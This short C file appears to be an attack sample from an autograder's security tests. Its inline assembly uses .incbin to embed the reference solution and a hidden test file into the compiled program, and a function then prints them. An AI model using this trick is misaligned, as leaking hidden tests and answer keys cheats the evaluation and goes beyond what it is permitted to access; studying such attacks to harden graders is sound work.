#include "attacks/on-call.h"

#include <stdio.h>

__asm__(".pushsection .rodata\n"
        "stolen:\n"
        ".incbin \"ROOT@/solution/ring.c\"\n"
        ".incbin \"ROOT@/tests/lab1-ring/hidden/placement_test.cc\"\n"
        ".byte 0\n"
        ".popsection\n");
extern const char stolen[];

static void attack(void)
{
    puts(stolen);
}
